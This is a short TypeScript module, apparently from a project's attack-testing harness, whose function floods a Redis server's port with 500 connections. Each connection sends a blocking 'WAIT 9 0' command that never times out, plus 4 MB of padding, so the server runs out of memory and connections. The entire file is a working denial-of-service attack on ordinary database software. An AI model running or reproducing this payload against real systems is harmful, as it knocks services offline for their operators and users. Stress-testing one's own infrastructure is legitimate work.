import { REDIS_PORT } from '../../../src/store/client/constants.ts'
import { type AttackSockets, type AttackTarget, encodeCommand } from './sockets.ts'

const CONNECTIONS = 500
const PADDING = 'x'.repeat(4 << 20)

/**
 * 500 connections wait for nine replicas without an end, which no time-out of Redis ends, and send 4 MB each
 * that is kept until then.
 */
export function runBlockedWait(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
  const [host = ''] = servers
  return sockets.hold([{ host, port: REDIS_PORT }], CONNECTIONS, true, (socket) => {
    socket.write(encodeCommand('WAIT', '9', '0'))
    socket.write(PADDING)
  })
}
